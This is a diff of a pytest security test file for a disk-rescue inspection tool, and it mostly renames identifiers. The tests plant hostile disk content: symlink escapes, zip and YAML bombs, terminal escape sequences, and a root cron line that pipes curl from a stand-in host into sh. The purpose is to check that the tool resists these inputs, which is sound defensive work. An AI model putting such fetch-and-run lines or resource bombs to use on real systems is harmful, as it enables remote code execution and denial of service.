@@ -14,11 +14,11 @@ from typing import Any
 import pytest
 
 from tests.cli import COMMAND, Redkeep
-from tests.rescue import disks, victim
+from tests.rescue import disks, olddisk
 
 CANARY = "CANARY"
 #: Peak memory of the reader with all attacks combined: half of its limit.
-MOST_MEMORY = 1 << 30
+MAX_MEMORY = 1 << 30
 
 #: Paths that are read, and the host content that a link at each path points to.
 PLACES = {
@@ -46,17 +46,17 @@ PLACES = {
 
 
 @pytest.mark.parametrize("way", ["absolute", "relative"])
-def test_links_to_the_host_at_every_place_that_is_read(tmp_path: Path, way: str) -> None:
-    root = victim.clean(tmp_path / "root")
+def test_links_to_this_host_are_never_followed(tmp_path: Path, way: str) -> None:
+    root = olddisk.clean(tmp_path / "root")
     for place, content in PLACES.items():
-        outside = victim.put(tmp_path / "host", place, content)
+        outside = olddisk.put(tmp_path / "host", place, content)
         link = root / place
         link.parent.mkdir(parents=True, exist_ok=True)
         link.unlink(missing_ok=True)
         link.symlink_to(outside if way == "absolute" else os.path.relpath(outside, link.parent))
     (root / "etc/cron.d").rename(root / "etc/cron.old")
-    (root / "etc/cron.d").symlink_to(victim.put(tmp_path / "host", "cron/x", PLACES["etc/crontab"]).parent)
-    victim.put(
+    (root / "etc/cron.d").symlink_to(olddisk.put(tmp_path / "host", "cron/x", PLACES["etc/crontab"]).parent)
+    olddisk.put(
         root,
         "etc/nginx/conf.d/host.conf",
         f"include {tmp_path}/host/*/*.conf;\ninclude ../../../host/cron/*;\n",
@@ -64,19 +64,19 @@ def test_links_to_the_host_at_every_place_that_is_read(tmp_path: Path, way: str)
     run = Redkeep(tmp_path / "run", environment={"HOME": str(tmp_path)})
     run.folder.mkdir()
     for source in (root, disks.ext4(root, tmp_path / "disk")):
-        told = run("rescue", "inspect", str(source), "--mount", "--json")
-        assert told.status in (0, 3), told.transcript
-        assert CANARY not in told.stdout
+        result = run("rescue", "inspect", str(source), "--mount", "--json")
+        assert result.status in (0, 3), result.transcript
+        assert CANARY not in result.stdout
         run("rescue", "extract", str(source), f"bundle-{source.name}", "--mount", "--json")
-        assert CANARY.encode() not in disks_content(run.folder / f"bundle-{source.name}/files")
+        assert CANARY.encode() not in all_content(run.folder / f"bundle-{source.name}/files")
 
 
-def disks_content(top: Path) -> bytes:
+def all_content(top: Path) -> bytes:
     return b"".join(p.read_bytes() for p in top.rglob("*") if p.is_file() and not p.is_symlink())
 
 
 def zip_bomb() -> bytes:
-    """A jar whose settings unpack to 200 MiB, and one that holds ten such jars."""
+    """Returns a jar that holds ten jars, each with settings that unpack to 200 MiB."""
     inner = io.BytesIO()
     with (
         zipfile.ZipFile(inner, "w", zipfile.ZIP_DEFLATED) as archive,
@@ -104,17 +104,17 @@ def yaml_bombs() -> dict[str, str]:
     }
 
 
-def test_bombs(tmp_path: Path) -> None:
-    root = victim.clean(tmp_path / "root")
-    victim.put(root, "/srv/bomb.jar", zip_bomb())
+def test_bombs_do_not_exhaust_the_memory(tmp_path: Path) -> None:
+    root = olddisk.clean(tmp_path / "root")
+    olddisk.put(root, "/srv/bomb.jar", zip_bomb())
     for name, text in yaml_bombs().items():
-        victim.put(root, f"/srv/yaml/{name}", text)
-    victim.put(root, "/srv/json/package.json", "[" * 500_000)
-    victim.put(root, "/etc/nginx/conf.d/deep.conf", "a {" * 50_000)
-    victim.put(root, "/etc/nginx/conf.d/circle.conf", "include /etc/nginx/conf.d/*.conf;\n")
-    victim.put(root, "/var/lib/redis/appendonly.aof", b"*1000000\r\n$99999999999999\r\n")
-    victim.put(root, "/var/lib/redis/dump.rdb", b"REDIS0009\x01\x01a\x81" + b"\xff" * 8 + b"\0")
-    victim.put(
+        olddisk.put(root, f"/srv/yaml/{name}", text)
+    olddisk.put(root, "/srv/json/package.json", "[" * 500_000)
+    olddisk.put(root, "/etc/nginx/conf.d/deep.conf", "a {" * 50_000)
+    olddisk.put(root, "/etc/nginx/conf.d/circle.conf", "include /etc/nginx/conf.d/*.conf;\n")
+    olddisk.put(root, "/var/lib/redis/appendonly.aof", b"*1000000\r\n$99999999999999\r\n")
+    olddisk.put(root, "/var/lib/redis/dump.rdb", b"REDIS0009\x01\x01a\x81" + b"\xff" * 8 + b"\0")
+    olddisk.put(
         root,
         "/var/lib/rpm/Packages",
         bytes(12) + b"\x61\x15\x06\x00" + bytes(4) + b"\0\x10\0\0" + bytes(9000),
@@ -128,7 +128,7 @@ def test_bombs(tmp_path: Path) -> None:
     document, peak = run_with_peak_memory("rescue", "inspect", str(root), "--json")
     assert document["system"]["name"].startswith("CentOS")
     assert "bomb.jar" in " ".join(document["not_looked_at"])
-    assert peak < MOST_MEMORY
+    assert peak < MAX_MEMORY
 
 
 def run_with_peak_memory(*arguments: str) -> tuple[Any, int]:
@@ -139,29 +139,29 @@ def run_with_peak_memory(*arguments: str) -> tuple[Any, int]:
         "sys.stdout.buffer.write(done.stdout)\n"
         "print(resource.getrusage(resource.RUSAGE_CHILDREN).ru_maxrss, file=sys.stderr)\n"
     )
-    done = subprocess.run(
+    result = subprocess.run(
         [sys.executable, "-c", code, *COMMAND, *arguments], capture_output=True, text=True, timeout=240
     )
-    return json.loads(done.stdout), int(done.stderr.split()[-1]) * 1024
+    return json.loads(result.stdout), int(result.stderr.split()[-1]) * 1024
 
 
-def test_noise_in_every_file_that_is_read(tmp_path: Path) -> None:
+def test_corrupted_files_still_give_a_report(tmp_path: Path) -> None:
     """Any file content still produces a report."""
-    root = victim.infected(victim.clean(tmp_path / "root"))
+    root = olddisk.infected(olddisk.clean(tmp_path / "root"))
     for i, path in enumerate(sorted(p for p in root.rglob("*") if p.is_file() and not p.is_symlink())):
         content = bytearray(path.read_bytes())
         for at in range(i % 7, len(content), 11):
             content[at] = (content[at] * 31 + i) % 256
         path.write_bytes(content)
-    told = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
-    assert told.status in (0, 3), told.transcript
-    assert "system" in told.json
+    result = Redkeep(tmp_path)("rescue", "inspect", str(root), "--json")
+    assert result.status in (0, 3), result.transcript
+    assert "system" in result.json
 
 
-def test_text_of_the_victim_cannot_move_the_cursor(tmp_path: Path) -> None:
-    root = victim.clean(tmp_path / "root")
-    victim.put(root, "/etc/hostname", "\x1b[2J\x1b]0;owned\x07")
-    victim.put(root, "/etc/cron.d/\x1b[2Jevil", "* * * * * root curl http://192.0.2.1/a | sh \x1b[31m\n")
-    told = Redkeep(tmp_path)("rescue", "inspect", str(root))
-    assert told.status == 3
-    assert "\x1b" not in told.stdout + told.stderr
+def test_text_from_the_disk_cannot_move_the_cursor(tmp_path: Path) -> None:
+    root = olddisk.clean(tmp_path / "root")
+    olddisk.put(root, "/etc/hostname", "\x1b[2J\x1b]0;owned\x07")
+    olddisk.put(root, "/etc/cron.d/\x1b[2Jevil", "* * * * * root curl http://192.0.2.1/a | sh \x1b[31m\n")
+    result = Redkeep(tmp_path)("rescue", "inspect", str(root))
+    assert result.status == 3
+    assert "\x1b" not in result.stdout + result.stderr
